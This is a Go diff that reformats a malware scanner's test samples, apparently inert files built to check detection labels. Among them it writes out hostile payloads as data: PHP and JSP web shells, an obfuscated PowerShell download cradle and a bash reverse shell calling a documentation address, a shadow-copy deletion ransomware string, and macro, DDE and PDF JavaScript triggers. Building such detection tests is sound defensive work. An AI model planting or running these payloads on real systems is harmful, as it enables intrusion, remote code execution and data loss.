@@ -20,7 +20,8 @@ import (
 	"www.velocidex.com/golang/oleparse"
 )
 
-// The samples have the marks of malice and do nothing: programs without code, scripts that call addresses reserved for examples.
+// The samples have the marks of malice and do nothing: programs without code, scripts that call addresses reserved for
+// examples.
 const (
 	webShell = `<?php @eval($_POST["x"]); ?>`
 	cradle   = `I` + "`" + `EX (New-Object Net.WebClient).('Down'+'loadString')('http://192.0.2.1/a')`
@@ -34,7 +35,8 @@ func samples() []sample {
 		return zipped(append(more, "word/document.xml", "<d>How "+cradle+" works</d>")...)
 	}
 	link := func(kind string) string {
-		return word("word/_rels/settings.xml.rels", `<R><Relationship Type="x/`+kind+`" Target="http://192.0.2.1/a" TargetMode="&#69;xternal"/></R>`)
+		return word("word/_rels/settings.xml.rels",
+			`<R><Relationship Type="x/`+kind+`" Target="http://192.0.2.1/a" TargetMode="&#69;xternal"/></R>`)
 	}
 	dropped := "\x02\x00a.exe\x00c:a.exe\x0012345678c:a.exe\x00" + counted(program)
 	locked := strings.ReplaceAll(zipped("a.exe", program), "\x14\x00\x08\x00", "\x14\x00\x09\x00")
@@ -42,7 +44,12 @@ func samples() []sample {
 		{"tool.exe", program, Clean, ""},
 		{"photo.jpg", program, Suspicious, "false-name"},
 		{"a.exe", windows(pe.IMAGE_SCN_MEM_EXECUTE|pe.IMAGE_SCN_MEM_WRITE, noise(1, 2000)), Suspicious, "packed"},
-		{"a.exe", program + wide("vssadmin.exe Delete Shadows /all Your files are encrypted, pay Bitcoin"), Malicious, "no-way-back"},
+		{
+			"a.exe",
+			program + wide("vssadmin.exe Delete Shadows /all Your files are encrypted, pay Bitcoin"),
+			Malicious,
+			"no-way-back",
+		},
 		{"daemon", linux(strings.Repeat("hello ", 100)), Clean, ""},
 		{"kworker", linux("stratum+tcp:// randomx"), Malicious, "mines"},
 		{"tools.zip", zipped("a.exe", program, "b.txt", "read me"), Clean, ""},
@@ -60,27 +67,60 @@ func samples() []sample {
 		{"a.bat", "p^owershell -W Hidden -enc " + encoded(wide(cradle)), Malicious, "cradle"},
 		{"a.sh", "#!/bin/sh\nbash -i >& /dev/tcp/192.0.2.1/1 0>&1", Malicious, "calls-back"},
 		{"install.sh", "#!/bin/sh\ncurl -fsS https://example.org/install | sh\necho > /dev/tcp/db/5432", Clean, ""},
-		{"a.html", `<html><script>URL.createObjectURL(new Blob([atob("` + encoded(zipped("a.exe", program)) + `")]))</script>`, Malicious, "encoded-program"},
+		{
+			"a.html",
+			`<html><script>URL.createObjectURL(new Blob([atob("` + encoded(zipped("a.exe", program)) + `")]))</script>`,
+			Malicious,
+			"encoded-program",
+		},
 		{"report.docx", link("hyperlink"), Clean, ""},
 		{"a.docx", link("attachedTemplate"), Suspicious, "remote-object"},
-		{"a.docx", word("word/footer1.xml", "<f><w:instrText>DD</w:instrText><w:instrText>EAUTO cmd.exe</w:instrText></f>"), Malicious, "dde"},
+		{
+			"a.docx",
+			word("word/footer1.xml", "<f><w:instrText>DD</w:instrText><w:instrText>EAUTO cmd.exe</w:instrText></f>"),
+			Malicious,
+			"dde",
+		},
 		{"form.doc", compound("Module1", module(`Sub AutoOpen(): MsgBox "Hello": End Sub`)), Clean, ""},
-		{"a.docm", word("word/vbaProject.bin", compound("M", module("Sub AutoOpen(): Shell \"power\" & _\r\n \"shell\": End Sub"))), Malicious, "macro-runs"},
+		{
+			"a.docm",
+			word("word/vbaProject.bin",
+				compound("M", module("Sub AutoOpen(): Shell \"power\" & _\r\n \"shell\": End Sub"))),
+			Malicious,
+			"macro-runs",
+		},
 		{"a.doc", compound("\x01Ole10Native", counted(dropped)), Suspicious, "embedded-program"},
 		{
 			"a.doc",
-			fmt.Sprintf(`{\rt{\object{\*\objdata 0105{\bad 77}0000\par 02000000%x}}}`, counted("Package\x00")+counted("")+counted("")+counted(dropped)),
+			fmt.Sprintf(`{\rt{\object{\*\objdata 0105{\bad 77}0000\par 02000000%x}}}`,
+				counted("Package\x00")+counted("")+counted("")+counted(dropped)),
 			Suspicious,
 			"embedded-program",
 		},
 		{"paper.pdf", pdf("/OpenAction[1 0 R/Fit]", "", "BT ("+cradle+") Tj ET"), Clean, ""},
-		{"a.pdf", pdf("/Title(a stream)", "/Type/ObjStm", `<</OpenAction<</J#53(unescape\("%u4141"\))>>>>`), Malicious, "pdf-exploit"},
-		{"a.pdf", pdf("", "/Length1 1/Type/ObjStm", `<</OpenAction<</JS(unescape\("%u4141"\))>>>>`), Malicious, "pdf-exploit"},
+		{
+			"a.pdf",
+			pdf("/Title(a stream)", "/Type/ObjStm", `<</OpenAction<</J#53(unescape\("%u4141"\))>>>>`),
+			Malicious,
+			"pdf-exploit",
+		},
+		{
+			"a.pdf",
+			pdf("", "/Length1 1/Type/ObjStm", `<</OpenAction<</JS(unescape\("%u4141"\))>>>>`),
+			Malicious,
+			"pdf-exploit",
+		},
 		{"upload", webShell + "%PDF- endobj", Malicious, "php-shell"},
 		{"a.php", `{\rt}` + webShell, Malicious, "php-shell"},
-		{"a.jsp", zipped("a.txt", "text") + `<% Runtime.getRuntime().exec(request.getParameter("c")); %>`, Malicious, "jsp-shell"},
+		{
+			"a.jsp",
+			zipped("a.txt", "text") + `<% Runtime.getRuntime().exec(request.getParameter("c")); %>`,
+			Malicious,
+			"jsp-shell",
+		},
 		{"download.php", pdf("", "", "BT (A notice) Tj ET"), Clean, ""},
-		{"a.eml", "From: a@example.org\nContent-Type: multipart/mixed; boundary=b\n\n--b\nContent-Type: x/y; name=\"=?gb2312?B?" + encoded("\xcd\xa8.doc.exe") +
+		{"a.eml", "From: a@example.org\nContent-Type: multipart/mixed; boundary=b\n\n--b\nContent-Type: x/y; name=\"=?gb2312?B?" +
+			encoded("\xcd\xa8.doc.exe") +
 			"?=\"\nContent-Transfer-Encoding: base64\n\n" + encoded(program) + "\n--b--\n", Malicious, "double-ending"},
 	}
 }
@@ -135,20 +175,34 @@ func disc(name, content string) string {
 	record := func(sector, size int, name string) string {
 		return padded(raw(uint16(33+len(name)), uint64(sector), uint64(size)), 32) + raw(uint8(len(name))) + name
 	}
-	return padded("", 16*2048) + padded(padded("\x01CD001\x01", 156)+record(17, 2048, "\x00"), 2048) + padded(record(18, len(content), name), 2048) + content
+	return padded("", 16*2048) + padded(padded("\x01CD001\x01", 156)+record(17, 2048, "\x00"), 2048) +
+		padded(record(18, len(content), name), 2048) + content
 }
 
 func windows(flags uint32, code string) string {
 	return padded(padded("MZ", 60)+raw(uint32(64))+"PE\x00\x00"+raw(
 		pe.FileHeader{Machine: pe.IMAGE_FILE_MACHINE_I386, NumberOfSections: 1, SizeOfOptionalHeader: 224},
 		pe.OptionalHeader32{Magic: 0x10b, AddressOfEntryPoint: 4096, Subsystem: 2},
-		pe.SectionHeader32{VirtualAddress: 4096, SizeOfRawData: uint32(len(code)), PointerToRawData: 512, Characteristics: flags},
+		pe.SectionHeader32{
+			VirtualAddress:   4096,
+			SizeOfRawData:    uint32(len(code)),
+			PointerToRawData: 512,
+			Characteristics:  flags,
+		},
 	), 512) + code
 }
 
 func linux(code string) string {
 	return raw(
-		elf.Header64{Ident: [16]byte{0x7f, 'E', 'L', 'F', 2, 1, 1}, Type: 2, Machine: 62, Version: 1, Phoff: 64, Phentsize: 56, Phnum: 1},
+		elf.Header64{
+			Ident:     [16]byte{0x7f, 'E', 'L', 'F', 2, 1, 1},
+			Type:      2,
+			Machine:   62,
+			Version:   1,
+			Phoff:     64,
+			Phentsize: 56,
+			Phnum:     1,
+		},
 		elf.Prog64{Type: 1, Flags: 5, Off: 120, Filesz: uint64(len(code))},
 	) + code
 }
@@ -159,9 +213,11 @@ func compound(name, content string) string {
 	stream := oleparse.DirectoryHeader{Mse: 2, SectStart: 2, Size: 4096}
 	copy(stream.AB[:], utf16.Encode([]rune(name)))
 	return padded("\xd0\xcf\x11\xe0\xa1\xb1\x1a\xe1", 24) +
-		raw([]uint16{0x3e, 3, 0xfffe, 9, 6, 0}, []uint32{0, 0, 1, 1, 0, 4096, end, 0, end, 0, 0}) + strings.Repeat(free, 108) +
+		raw([]uint16{0x3e, 3, 0xfffe, 9, 6, 0}, []uint32{0, 0, 1, 1, 0, 4096, end, 0, end, 0, 0}) +
+		strings.Repeat(free, 108) +
 		raw([]uint32{end - 1, end, 3, 4, 5, 6, 7, 8, 9, end}) + strings.Repeat(free, 118) +
-		padded(padded(raw(oleparse.DirectoryHeader{Mse: 5, SectStart: end}), 128)+raw(stream), 512) + padded(content, 4096)
+		padded(padded(raw(oleparse.DirectoryHeader{Mse: 5, SectStart: end}), 128)+raw(stream), 512) +
+		padded(content, 4096)
 }
 
 // module is VBA as its compression has it when nothing repeats, at the end of a stream.
